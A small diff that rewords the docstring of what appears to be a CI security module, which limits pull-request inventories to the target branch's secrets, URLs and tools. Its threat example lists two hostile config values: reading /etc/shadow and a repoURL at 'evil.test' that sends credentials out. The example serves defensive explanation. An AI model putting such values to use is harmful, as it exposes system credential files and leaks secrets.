@@ -1,7 +1,7 @@
 """Let a pull request's inventory use only the secrets, URLs and tools of the target branch.
 
-A pull request can edit the inventory (`foretell.yaml`), and is planned with the CI job's secrets
-before anybody has reviewed it. Unchecked, it could configure an agent like this (ADR 30):
+A pull request can edit the inventory, and is planned with the CI job's secrets before anybody has
+reviewed it. Unchecked, it could configure an agent like this (ADR 30):
 
     values: {a: {file: /etc/shadow}}    read a secret that no plan was meant to have
     repoURL: https://evil.test          send credentials to the author's server
